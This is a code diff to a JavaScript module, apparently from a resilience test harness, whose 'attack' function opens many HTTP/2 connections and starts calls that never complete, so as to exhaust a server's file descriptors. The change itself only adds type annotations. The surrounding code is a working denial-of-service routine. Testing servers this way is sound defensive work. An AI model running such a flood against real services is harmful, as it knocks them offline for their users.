@@ -1,5 +1,6 @@
 // Starts publishes over HTTP/2 and never finishes them, to use up the runtime's file descriptors.
 
+/** @import { Attacker } from "../flood.mjs" */
 import { once } from "node:events";
 import http2 from "node:http2";
 import { frame } from "../raw.mjs";
@@ -16,12 +17,17 @@ const HEAD = {
 const DEADLINE_EXCEEDED = "4";
 const HALF = frame(Buffer.alloc(100)).subarray(0, 50);
 
-/** `admitted` counts the calls that are still open, and `expired` those that timed out. */
+/**
+ * `admitted` counts the calls that are still open, and `expired` those that timed out.
+ * @param {Attacker} target
+ */
 export async function attack({ url, address, signal, counts = {} }) {
   Object.assign(counts, { admitted: 0, refused: 0, expired: 0 });
+  // Node passes the options of a session on to its socket.
+  const options = /** @type {http2.ClientSessionOptions} */ ({ localAddress: address });
   const sessions = [];
   while (sessions.length < CONNECTIONS && !signal.aborted) {
-    const session = http2.connect(url, { localAddress: address }).on("error", () => {});
+    const session = http2.connect(url, options).on("error", () => {});
     sessions.push(session);
     await once(session, "remoteSettings");
     for (let call = 0; call < CALLS_PER_CONNECTION; call += 1) {
